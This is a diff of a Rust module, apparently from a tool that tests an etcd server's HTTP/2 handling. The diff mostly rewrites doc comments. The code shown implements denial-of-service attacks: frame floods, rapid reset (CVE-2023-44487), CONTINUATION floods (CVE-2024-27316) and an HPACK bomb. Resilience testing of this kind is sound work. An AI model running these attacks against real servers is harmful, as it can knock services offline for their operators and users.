@@ -1,4 +1,4 @@
-//! Attacks by frames of HTTP/2.
+//! Attacks with abusive HTTP/2 frames, such as floods, rapid reset and HPACK bombs.
 
 use std::io;
 
@@ -13,7 +13,7 @@ use super::Attack;
 
 const PUT: &str = "/etcdserverpb.KV/Put";
 
-/// Frames of one kind are sent so many at a time.
+/// The number of frames per write in a flood.
 const BATCH: usize = 2_000;
 
 pub(super) const ATTACKS: &[Attack] = &[
@@ -94,7 +94,7 @@ async fn silent(mut stream: TcpStream) -> io::Result<()> {
     std::future::pending().await
 }
 
-/// One frame, over and over.
+/// Sends the same frame endlessly.
 async fn flood(mut stream: TcpStream, one: Vec<u8>) -> io::Result<()> {
     wire::send_preface(&mut stream, &[]).await?;
     let many = one.repeat(BATCH);
@@ -103,12 +103,12 @@ async fn flood(mut stream: TcpStream, one: Vec<u8>) -> io::Result<()> {
     }
 }
 
-/// Numbers of streams, as a client gives them.
+/// Returns the IDs of client-initiated streams, which are the odd numbers.
 fn stream_ids() -> impl Iterator<Item = u32> {
     (1..=i32::MAX.cast_unsigned()).step_by(2)
 }
 
-/// CVE-2023-44487.
+/// Opens streams and immediately resets them (CVE-2023-44487).
 async fn rapid_reset(mut stream: TcpStream) -> io::Result<()> {
     wire::send_preface(&mut stream, &[]).await?;
     for number in stream_ids() {
@@ -119,7 +119,7 @@ async fn rapid_reset(mut stream: TcpStream) -> io::Result<()> {
     Ok(())
 }
 
-/// CVE-2024-27316 and others.
+/// Sends an endless header block in CONTINUATION frames (CVE-2024-27316 and others).
 async fn continuations(mut stream: TcpStream) -> io::Result<()> {
     wire::send_preface(&mut stream, &[]).await?;
     let mut bytes = frame(HEADERS, 0, 1, &wire::request_headers(PUT));
@@ -166,7 +166,8 @@ async fn many_headers(mut stream: TcpStream) -> io::Result<()> {
     Ok(())
 }
 
-/// A header of 4,000 bytes goes into the table, and is then named by one byte, 16,000 times.
+/// HPACK bomb: adds a 4,000-byte header to the dynamic table, then references it about 16,000 times
+/// per request with one byte each.
 async fn header_bomb(mut stream: TcpStream) -> io::Result<()> {
     wire::send_preface(&mut stream, &[]).await?;
     let mut indexed = wire::header("x-bomb", &[b'a'; 4_000]);
@@ -174,7 +175,11 @@ async fn header_bomb(mut stream: TcpStream) -> io::Result<()> {
     let mut first = wire::request_headers(PUT);
     first.extend(indexed);
     let mut numbers = stream_ids();
-    let mut next = || numbers.next().expect("connections end sooner");
+    let mut next = || {
+        numbers
+            .next()
+            .expect("the attack ends before the stream IDs run out")
+    };
     let bytes = frame(HEADERS, END_HEADERS | END_STREAM, next(), &first);
     stream.write_all(&bytes).await?;
     let mut block = wire::request_headers(PUT);
